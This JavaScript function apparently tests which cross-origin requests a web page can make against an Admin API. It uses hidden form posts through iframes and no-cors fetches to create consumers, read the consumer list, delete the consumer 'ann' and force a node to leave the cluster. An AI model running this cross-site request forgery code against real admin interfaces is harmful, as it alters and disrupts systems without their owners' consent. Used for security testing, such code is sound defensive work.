// Tries everything that a web page can do to the Admin API at `base`. Returns the names of the read requests whose
// responses the page could read. Each write creates a consumer whose name begins with `page`.
async function attack(base, page, nodeId) {
    const shown = [];
    const read = async (name, options) => {
        try {
            const text = await (await fetch(base + "/consumers", options)).text();
            if (text.includes("ann")) shown.push(page + " " + name);
        } catch (error) {}
    };
    const write = async (method, path, options) => {
        try {
            await fetch(base + path, { method, ...options });
        } catch (error) {}
    };
    const submit = (encoding, fields, path = "/consumers") => new Promise((resolve) => {
        const frame = document.createElement("iframe");
        frame.name = "frame" + document.querySelectorAll("iframe").length;
        document.body.append(frame);
        frame.onload = resolve;
        const form = document.body.appendChild(document.createElement("form"));
        Object.assign(form, { action: base + path, method: "post", enctype: encoding, target: frame.name });
        for (const [name, value] of Object.entries(fields)) {
            Object.assign(form.appendChild(document.createElement("input")), { name, value });
        }
        form.submit();
    });
    const json = { headers: { "Content-Type": "application/json" } };
    await submit("application/x-www-form-urlencoded", { username: page + "-form" });
    await submit("multipart/form-data", { username: page + "-multipart" });
    await write("POST", "/consumers", { mode: "no-cors", body: new URLSearchParams({ username: page + "-fetch" }) });
    await write("POST", "/consumers", { ...json, body: JSON.stringify({ username: page + "-json" }) });
    await write("PUT", "/consumers/" + page + "-put", { ...json, body: "{}" });
    await read("reads", {});
    await read("reads with credentials", { credentials: "include" });
    await write("GET", "/consumers", { mode: "no-cors" });
    await read("reads the browser's cache", { cache: "force-cache" });
    await write("DELETE", "/consumers/ann", {});
    await write("POST", "/cluster/leave", { mode: "no-cors" });
    await submit("application/x-www-form-urlencoded", { node_id: nodeId }, "/cluster/leave");
    return shown;
}
